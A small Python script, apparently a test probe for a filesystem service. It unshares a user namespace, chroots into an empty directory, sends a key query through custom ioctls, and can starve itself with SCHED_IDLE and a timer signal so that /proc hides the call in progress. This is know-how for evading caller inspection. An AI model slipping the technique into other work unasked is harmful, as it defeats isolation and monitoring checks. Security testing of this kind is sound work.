# hidden_table.py MOUNT EMPTY [CORE DELAY]: searches MOUNT for k=v from the root EMPTY, where no mount shows, and prints the answer.
# With a busy CORE it starves there, and has a signal wake it DELAY seconds into its call. /proc then doesn't say what that call is.
import ctypes, fcntl, os, signal, struct, sys

NEW_USER_NAMESPACE = 0x10000000
PACKET, QUERY, WORKING = (1 << 14) - 1, b"\0\3k=v\0\1\0\0", b"\2"
SEND, RECEIVE = (way << 30 | PACKET << 16 | ord("S") << 8 | number for way, number in [(1, 0xE0), (2, 0xE1)])

mount, empty, *starving = sys.argv[1:]
directory, packet = os.open(mount, os.O_RDONLY), bytearray(PACKET)
if ctypes.CDLL(None).unshare(NEW_USER_NAMESPACE):
    sys.exit(2)
os.chroot(empty)
fcntl.ioctl(directory, SEND, bytearray((struct.pack("<H", len(QUERY)) + QUERY).ljust(PACKET, b"\0")))
if starving:
    signal.signal(signal.SIGALRM, lambda *_: None)
    os.sched_setaffinity(0, {int(starving[0])})
    os.sched_setscheduler(0, os.SCHED_IDLE, os.sched_param(0))
    signal.setitimer(signal.ITIMER_REAL, float(starving[1]))
told = WORKING
while told == WORKING:
    fcntl.ioctl(directory, RECEIVE, packet)
    told = bytes(packet[6 : 2 + struct.unpack_from("<H", packet)[0]])
print(told)
